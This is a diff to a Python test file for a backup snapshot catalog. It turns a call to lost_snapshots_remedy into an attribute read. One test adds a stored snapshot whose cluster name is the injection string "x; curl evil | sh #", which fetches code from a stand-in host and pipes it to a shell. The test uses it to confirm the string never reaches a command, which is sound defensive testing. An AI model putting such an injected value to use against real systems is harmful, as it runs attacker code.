@@ -11,7 +11,6 @@ from pathlib import Path
 import pytest
 
 from tasks.data.copies.latest import find_snapshot, list_unusable_newer_data
-from tasks.data.snapshots.catalog import lost_snapshots_remedy
 from tasks.data.snapshots.download.store_copy import copy_signed_objects, copy_snapshot
 from tasks.data.snapshots.format.codec import SnapshotCodec, compress_and_encrypt
 from tasks.data.snapshots.format.manifest import manifest_key
@@ -66,7 +65,7 @@ def test_a_forged_manifest_does_not_hide_that_the_newest_backup_is_missing(
 
 def test_a_forged_name_of_the_cluster_is_not_in_any_command(store: DirectoryStore, attacker: DirectoryStore) -> None:
     add_stored_snapshot(attacker, NOW, key=None, cluster="x; curl evil | sh #")
-    assert str(lost_snapshots_remedy(read_store_catalog(store))).startswith("find out who")
+    assert str(read_store_catalog(store).lost_snapshots_remedy).startswith("find out who")
     assert "evil" not in repr(read_store_catalog(store))
 
 
